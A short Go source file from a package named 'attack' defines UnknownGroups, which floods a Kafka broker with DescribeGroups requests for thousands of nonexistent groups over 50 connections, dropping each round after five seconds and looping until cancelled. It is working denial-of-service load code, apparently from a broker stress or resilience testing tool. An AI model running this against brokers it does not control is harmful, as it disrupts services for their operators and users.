package attack

import (
	"context"
	"fmt"
	"time"

	"github.com/twmb/franz-go/pkg/kmsg"
)

// UnknownGroups asks on 50 connections about 5,000 groups that do not exist, and
// every few seconds hangs up without its answers. It needs the right to read them.
func UnknownGroups(ctx context.Context, t Target) error {
	const patience = 5 * time.Second
	for ctx.Err() == nil {
		round, hangUp := context.WithTimeout(ctx, patience)
		err := t.hoardByKafka(round, 50, func(name string) kmsg.Request {
			req := kmsg.NewPtrDescribeGroupsRequest()
			for i := range 5000 {
				req.Groups = append(req.Groups, fmt.Sprint(name, "-", i))
			}
			return req
		})
		hangUp()
		if err != nil {
			return err
		}
	}
	return nil
}
